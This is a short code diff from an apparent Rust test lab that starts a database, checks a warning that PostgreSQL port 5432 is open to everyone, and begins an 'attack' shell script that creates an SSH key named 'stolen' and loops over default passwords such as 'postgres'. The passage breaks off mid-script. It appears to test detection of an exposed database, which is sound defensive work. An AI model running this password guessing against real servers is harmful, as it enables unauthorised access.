@@ -69,10 +69,7 @@ pub fn enter(lab: &mut HostLab) -> anyhow::Result<usize> {
         ensure!(Instant::now() < end, "the database does not start");
     }
     let doctor = lab.stead("doctor")?.text;
-    ensure!(
-        doctor.contains(&format!("{name}: lets everybody connect to port 5432 (PostgreSQL)")),
-        "{doctor}"
-    );
+    ensure!(doctor.contains(&format!("{name} lets everybody connect to port 5432 (PostgreSQL)")), "{doctor}");
     let attack = format!(
         r#"[ -e stolen ] || ssh-keygen -qN '' -t ed25519 -f stolen
         for password in 123456 admin postgres; do
